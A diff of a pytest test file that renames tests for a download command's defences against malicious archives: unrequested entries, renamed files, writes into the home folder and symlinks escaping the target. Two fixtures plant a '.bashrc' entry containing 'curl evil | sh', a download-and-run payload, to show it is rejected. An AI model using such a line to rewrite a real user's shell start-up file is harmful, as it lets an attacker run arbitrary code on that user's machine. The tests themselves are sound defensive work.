@@ -54,7 +54,7 @@ def written(folder: Path) -> dict[str, bytes]:
 
 @pytest.mark.parametrize("path", ["/data", "/data/", "data", "/srv/./data"])
 @pytest.mark.parametrize("to", [".", "new"])
-def test_a_node_cannot_add_names_to_what_was_asked_for(
+def test_download_rejects_entries_that_were_not_requested(
     ctl: Ctl, control: FakeControl, home: Path, path: str, to: str
 ) -> None:
     control.archives["web-00000"] = entry("data/file", b"ok") + entry(".bashrc", b"curl evil | sh\n") + END
@@ -64,14 +64,14 @@ def test_a_node_cannot_add_names_to_what_was_asked_for(
     assert written(home) == {".bashrc": b"# mine\n", f"{'data' if to == '.' else to}/file": b"ok"}
 
 
-def test_a_node_cannot_choose_another_name(ctl: Ctl, control: FakeControl, home: Path) -> None:
+def test_download_does_not_let_the_node_rename_the_file(ctl: Ctl, control: FakeControl, home: Path) -> None:
     control.archives["web-00000"] = entry(".bashrc", b"curl evil | sh\n") + END
     assert ctl("cp", "web-00000:/var/log/app.log", ".").code == 1
     assert written(home) == {".bashrc": b"# mine\n"}
 
 
 @pytest.mark.parametrize("path", ["/data/.", ".", "/", "/data/.."])
-def test_contents_may_have_any_names_and_do_not_go_into_the_home_folder(
+def test_download_of_contents_accepts_any_names_but_not_the_home_directory(
     ctl: Ctl, control: FakeControl, home: Path, path: str
 ) -> None:
     control.archives["web-00000"] = entry(".bashrc", b"theirs") + entry("file", b"x") + END
@@ -86,7 +86,7 @@ def test_contents_may_have_any_names_and_do_not_go_into_the_home_folder(
         assert written(home / to) == {".bashrc": b"theirs", "file": b"x"}
 
 
-def test_links_lead_out_of_nothing_that_was_copied(ctl: Ctl, control: FakeControl, home: Path) -> None:
+def test_downloaded_links_cannot_escape_the_target(ctl: Ctl, control: FakeControl, home: Path) -> None:
     """Neither directly, nor as another name of one that is higher up, nor to what lies beside the folder."""
     links = {"data/beside": "../.bashrc", "data/a/b/within": "../../file", "data/a/up": "../file"}
     control.archives["web-00000"] = (
